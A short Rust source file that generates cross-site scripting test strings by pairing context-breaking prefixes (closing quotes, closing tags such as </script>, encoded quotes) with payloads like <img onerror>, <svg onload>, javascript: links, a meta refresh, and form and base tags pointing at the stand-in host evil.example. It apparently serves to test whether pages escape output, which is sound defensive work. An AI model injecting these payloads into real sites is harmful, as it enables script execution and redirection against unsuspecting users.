//! Texts that a browser would run if a page did not escape them.

/// What ends the place in which a text stands, and what would run then.
const ENDS: [&str; 20] = [
    "",
    "\">",
    "'>",
    "\" ",
    "' ",
    "-->",
    "]]>",
    "</title>",
    "</textarea>",
    "</script>",
    "</style>",
    "</code></pre>",
    "</svg>",
    "</p></main>",
    "\u{1}<",
    "\u{202e}\"",
    "&quot;>",
    "\n>",
    "%22%3E",
    "`>",
];
const RUNS: [&str; 10] = [
    "<script>alert(1)</script>",
    "<img src=x onerror=alert(1)>",
    "<svg/onload=alert(1)>",
    "onmouseover=alert(1) autofocus onfocus=alert(1) x=",
    "<iframe srcdoc='<script>alert(1)</script>'>",
    "javascript:alert(1)//",
    "<a href=javascript:alert(1)>here</a>",
    "<form action=//evil.example><button formaction=javascript:alert(1)>",
    "<base href=//evil.example><link rel=stylesheet href=//evil.example>",
    "<meta http-equiv=refresh content='0;url=javascript:alert(1)'>{{7*7}}${7*7}\u{1b}[2J\u{7}",
];

/// Every combination.
pub fn all() -> Vec<String> {
    ENDS.iter().flat_map(|ends| RUNS.iter().map(move |runs| format!("{ends}{runs}"))).collect()
}

/// Each part at least once.
pub fn sample() -> Vec<String> {
    ENDS.iter().zip(RUNS.iter().cycle()).map(|(ends, runs)| format!("{ends}{runs}")).collect()
}
